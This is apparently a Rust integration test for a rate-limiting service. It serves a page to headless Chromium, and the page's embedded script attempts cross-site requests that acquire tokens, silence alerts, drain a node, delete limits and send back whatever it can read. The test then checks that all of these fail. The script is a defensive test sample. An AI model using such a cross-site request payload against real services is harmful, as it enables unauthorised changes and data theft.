//! Cross-site requests, made by Chromium on the node's machine.

#![expect(clippy::disallowed_types, reason = "the page is served here")]

use std::process::Stdio;
use std::time::Duration;

use serde_json::{Value, json};
use tokio::io::{AsyncReadExt, AsyncWriteExt};
use tokio::net::TcpListener;
use tollgate_test_support::cluster::{Cluster, places};
use tollgate_test_support::programs::tool;
use tollgate_test_support::wait::until;

/// Does whatever a page can without being allowed to: forms and requests of simple types, and one that the browser asks for first. Then it says so.
const PAGE: &str = r#"<!doctype html><title>evil</title><script>
const to = "NODE";
const send = (path, method, body) => fetch(to + path, {method, body, mode: "no-cors", headers: {"content-type": "text/plain"}}).catch(() => {});
(async () => {
  await send("/v1/acquire", "POST", '{"endpoint":"e"}');
  await send("/v1/silences", "POST", '{"matchers":{"rule":"*"},"duration_ms":60000,"author":"evil","comment":""}');
  await send("/v1/cluster/nodes/1/drain", "POST", "");
  await fetch(to + "/v1/limits/e", {method: "DELETE"}).catch(() => {});
  const read = await fetch(to + "/v1/limits").then((answer) => answer.text()).catch(() => "nothing");
  await fetch("/done?" + encodeURIComponent(read.slice(0, 20)));
})();
</script>"#;

/// Serves the page, and returns what it has read of the node.
async fn serve(listener: TcpListener, page: &str) -> String {
    loop {
        let (mut stream, _) = listener.accept().await.expect("the browser connects");
        let mut request = vec![0; 4_096];
        let length = stream.read(&mut request).await.expect("it asks");
        let text = String::from_utf8_lossy(&request[..length]).into_owned();
        let length = page.len();
        let head = format!(
            "HTTP/1.1 200 OK\r\ncontent-type: text/html\r\ncontent-length: {length}\r\nconnection: close\r\n\r\n"
        );
        drop(stream.write_all((head + page).as_bytes()).await);
        if let Some((_, read)) = text.split_once("GET /done?") {
            return read.split(' ').next().unwrap_or_default().to_owned();
        }
    }
}

#[tokio::test]
#[ignore = "it needs Chromium: cargo xtask test --all"]
async fn a_page_of_another_site_changes_nothing_and_reads_nothing() {
    let Some(mut command) = tool("chromium") else { return };
    let cluster = Cluster::of(&places(1)).await;
    cluster.put_limit(1, "e", json!({"match": {"endpoint": "e"}, "rate": 5, "per": "1h"})).await;
    let listener = TcpListener::bind("127.0.0.1:0").await.expect("there is a free port");
    let address = listener.local_addr().expect("it is bound");
    let page = PAGE.replace("NODE", &cluster.urls()[0]);
    let profile = tempfile::tempdir().expect("a folder can be made");
    command.args(["--headless", "--no-sandbox", "--disable-gpu", "--no-proxy-server"]);
    command.arg(format!("--user-data-dir={}", profile.path().display())).arg(format!("http://{address}/"));
    let mut browser = command.stderr(Stdio::null()).spawn().expect("chromium is installed");
    let read = tokio::time::timeout(Duration::from_secs(60), serve(listener, &page)).await;
    browser.kill().expect("it is there to be killed");
    browser.wait().expect("it ends");
    assert_eq!(read.as_deref(), Ok("nothing"), "the page has read something of the node");

    // What a person does on the same machine goes on working.
    let left = async || cluster.get(1, "/v1/buckets/e").await.body["remaining"] == json!(5);
    until("nothing was taken", Duration::from_secs(5), left).await;
    assert_eq!(cluster.get(1, "/v1/silences").await.body["silences"], json!([]));
    assert_eq!(cluster.get(1, "/v1/cluster").await.body["nodes"][0]["duty"], json!("serving"));
    assert_eq!(cluster.acquire(1, "e", "a").await.status, 200);
    assert_ne!(cluster.get(1, "/v1/limits/e").await.body, Value::Null);
}
